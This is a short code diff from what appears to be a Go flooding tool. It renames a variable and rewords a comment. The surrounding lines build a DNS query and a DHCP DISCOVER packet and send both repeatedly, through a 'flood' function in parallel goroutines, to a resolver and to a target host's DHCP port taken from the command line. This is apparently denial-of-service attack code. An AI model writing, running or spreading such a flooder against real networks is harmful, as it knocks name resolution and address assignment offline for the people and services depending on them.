@@ -38,12 +38,12 @@ func main() {
 			})
 		}
 	}
-	// A question that others have to be asked, and a message of DHCP.
-	question := []byte("\x00\x01\x01\x00\x00\x01\x00\x00\x00\x00\x00\x00\x04host\x07example\x00\x00\x01\x00\x01")
+	// A query that others have to be asked, and a message of DHCP.
+	query := []byte("\x00\x01\x01\x00\x00\x01\x00\x00\x00\x00\x00\x00\x04host\x07example\x00\x00\x01\x00\x01")
 	discover := make([]byte, 300)
 	copy(discover, "\x01\x01\x06\x00")
 	copy(discover[236:], "\x63\x82\x53\x63\x35\x01\x01\xff")
-	for to, packet := range map[string][]byte{resolver: question, os.Args[1] + ":67": discover} {
+	for to, packet := range map[string][]byte{resolver: query, os.Args[1] + ":67": discover} {
 		work.Go(func() { flood(to, packet, end) })
 	}
 	work.Wait()
